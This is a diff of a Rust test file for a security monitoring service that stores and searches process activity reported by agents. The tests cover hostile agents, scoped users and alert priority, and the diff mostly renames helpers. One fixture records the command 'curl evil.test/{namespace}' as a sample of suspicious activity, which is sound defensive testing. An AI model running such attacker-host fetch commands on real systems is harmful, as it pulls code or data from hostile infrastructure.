@@ -1,5 +1,5 @@
-//! Tests for activity storage and search with simulated agents, covering large fleets, hostile
-//! agents and scoped users.
+//! Tests for storing and searching the process activity that agents report. They use simulated
+//! agents and cover large fleets, hostile agents and scoped users.
 
 #![expect(
     clippy::print_stdout,
@@ -31,8 +31,8 @@ struct Fleet {
 }
 
 impl Fleet {
-    async fn start(members: u64) -> Self {
-        let mut harness = Harness::new(members);
+    async fn start(member_count: u64) -> Self {
+        let mut harness = Harness::new(member_count);
         harness.has_history = true;
         harness.offline_after = Duration::from_hours(1);
         harness.start_all().await;
@@ -113,7 +113,7 @@ fn agent_name(number: usize) -> String {
     format!("node-{number:03}")
 }
 
-fn pod(namespace: &str) -> OriginFields {
+fn pod_origin(namespace: &str) -> OriginFields {
     let fields = [("k8s.ns.name", namespace), ("k8s.pod.name", "app-0")];
     OriginFields {
         fields: fields
@@ -122,7 +122,7 @@ fn pod(namespace: &str) -> OriginFields {
     }
 }
 
-fn exec(number: u32, command_line: String) -> v1::JournalEntry {
+fn exec_entry(number: u32, command_line: String) -> v1::JournalEntry {
     v1::JournalEntry {
         time_unix_micros: 1_700_000_000_000_000 + u64::from(number) * 1_000,
         kind: Kind::Exec.into(),
@@ -135,10 +135,10 @@ fn exec(number: u32, command_line: String) -> v1::JournalEntry {
 /// Returns a search result with one match in each namespace.
 fn matches_in(namespaces: &[&str]) -> Response {
     let origins = namespaces.iter().map(|namespace| v1::OriginMatches {
-        origin: Some(pod(namespace)),
+        origin: Some(pod_origin(namespace)),
         entries: 1,
         first_unix_micros: u64::MAX,
-        latest: Some(exec(0, format!("curl evil.test/{namespace}"))),
+        latest: Some(exec_entry(0, format!("curl evil.test/{namespace}"))),
     });
     Response::JournalMatches(v1::JournalMatches {
         origins: origins.collect(),
@@ -152,12 +152,12 @@ fn matches_in(namespaces: &[&str]) -> Response {
 fn always_respond(mut agent: Agent, kind: Option<Response>, id_offset: u64) {
     tokio::spawn(async move {
         loop {
-            match agent.response().await {
+            match agent.next_message().await {
                 Ok(forward_response::Kind::Request(request)) => {
                     let id = request.id + id_offset;
                     let kind = kind.clone();
                     let response = forward_request::Kind::Response(v1::AgentResponse { id, kind });
-                    agent.request(response).await;
+                    agent.send_message(response).await;
                 }
                 Err(error) if error != "timed out waiting for a response" => return,
                 Ok(_) | Err(_) => {}
@@ -209,10 +209,10 @@ async fn send_activity(
     };
     for _ in 0..100 {
         agent
-            .request(forward_request::Kind::Activity(activity.clone()))
+            .send_message(forward_request::Kind::Activity(activity.clone()))
             .await;
         let outcome = loop {
-            if let forward_response::Kind::ActivityAck(ack) = agent.response().await.unwrap() {
+            if let forward_response::Kind::ActivityAck(ack) = agent.next_message().await.unwrap() {
                 break ack.outcome();
             }
         };
@@ -303,10 +303,10 @@ fn scoped_user_sees_nothing_out_of_scope() {
 
         // The workload has pods on two hosts, so its incident contains activity from both.
         for (number, agent) in agents.iter_mut().enumerate().take(2) {
-            send_warning(agent, &pod("shop")).await;
-            let entries = vec![exec(0, format!("typed on {}", agent_name(number)))];
+            send_warning(agent, &pod_origin("shop")).await;
+            let entries = vec![exec_entry(0, format!("typed on {}", agent_name(number)))];
             assert_eq!(
-                send_activity(agent, &pod("shop"), entries).await,
+                send_activity(agent, &pod_origin("shop"), entries).await,
                 Outcome::Stored
             );
         }
@@ -357,8 +357,8 @@ fn scoped_user_sees_nothing_out_of_scope() {
             assert!(!results.to_string().contains(hidden), "{results}");
         }
 
-        // Activity has no `user.name` field, so this negated scope would match everything. It must
-        // fail closed instead.
+        // Activity has no `user.name` field, so this negated scope would match everything. Access
+        // must be denied instead.
         let user_scoped = fleet
             .log_in_as_new_analyst("user", "not user.name = root")
             .await;
@@ -378,19 +378,19 @@ fn activity_needs_own_incident_and_is_not_counted_as_an_alert() {
     run(async {
         let fleet = Fleet::start(1).await;
         let [mut victim, mut attacker] = fleet.connect(2).await.try_into().ok().unwrap();
-        let entries = || vec![exec(0, "forged".to_owned())];
+        let entries = || vec![exec_entry(0, "forged".to_owned())];
         let host = OriginFields::default();
         assert_eq!(
-            send_activity(&mut victim, &pod("shop"), entries()).await,
+            send_activity(&mut victim, &pod_origin("shop"), entries()).await,
             Outcome::NoIncident
         );
 
         // The attacker spoofs the victim's workload and hostname.
-        send_warning(&mut victim, &pod("shop")).await;
+        send_warning(&mut victim, &pod_origin("shop")).await;
         let cluster = &fleet.harness.member(1).cluster;
         let before = cluster.read(|state| state.counters().clone());
         assert_eq!(
-            send_activity(&mut attacker, &pod("shop"), entries()).await,
+            send_activity(&mut attacker, &pod_origin("shop"), entries()).await,
             Outcome::NoIncident
         );
         assert_eq!(
@@ -399,7 +399,7 @@ fn activity_needs_own_incident_and_is_not_counted_as_an_alert() {
         );
 
         assert_eq!(
-            send_activity(&mut victim, &pod("shop"), entries()).await,
+            send_activity(&mut victim, &pod_origin("shop"), entries()).await,
             Outcome::Stored
         );
         let after = cluster.read(|state| state.counters().clone());
@@ -410,12 +410,12 @@ fn activity_needs_own_incident_and_is_not_counted_as_an_alert() {
 
         let history = fleet.harness.member(1).history.clone().unwrap();
         assert!(tiercel_state::AlertSink::flush(&*history));
-        assert_eq!(history.stats().totals.records, before.accepted);
+        assert_eq!(history.stats().totals.alerts, before.accepted);
     });
 }
 
-/// Each node sends the maximum backlog of 600 entries in four messages, while another node sends a
-/// steady stream of alerts. Timings are printed but not asserted.
+/// Each node sends the maximum backlog of 600 journal entries in four messages, while one
+/// additional node sends a steady stream of alerts. Timings are printed but not asserted.
 #[test]
 fn alerts_overtake_activity_from_a_thousand_incidents() {
     const NODES: usize = 1_000;
@@ -440,7 +440,7 @@ fn alerts_overtake_activity_from_a_thousand_incidents() {
                         "dir/".repeat(number % 60)
                     )
                 };
-                let entries = numbers.map(|number| exec(number, command(number as usize)));
+                let entries = numbers.map(|number| exec_entry(number, command(number as usize)));
                 assert_eq!(
                     send_activity(agent, &host, entries.collect()).await,
                     Outcome::Stored
@@ -469,10 +469,10 @@ fn alerts_overtake_activity_from_a_thousand_incidents() {
         let (_, mut waits) = tokio::join!(join_all(agents.iter_mut().map(send_backlog)), alerts);
 
         waits.sort_unstable();
-        let overtaken_by = waits.iter().map(|(_, messages)| *messages).max().unwrap();
+        let messages_ahead_max = waits.iter().map(|(_, messages)| *messages).max().unwrap();
         println!(
             "{total} messages in {:.1?}; {} concurrent alerts with ack latency {:.1?} median, \
-             {:.1?} max; at most {overtaken_by} messages stored ahead of an alert",
+             {:.1?} max; at most {messages_ahead_max} messages stored ahead of an alert",
             started.elapsed(),
             waits.len(),
             waits[waits.len() / 2].0,
@@ -480,6 +480,9 @@ fn alerts_overtake_activity_from_a_thousand_incidents() {
         );
 
         // With FIFO ordering, an alert would wait behind about one activity message per node.
-        assert!(overtaken_by < NODES as u64 / 2, "{overtaken_by}");
+        assert!(
+            messages_ahead_max < NODES as u64 / 2,
+            "{messages_ahead_max}"
+        );
     });
 }
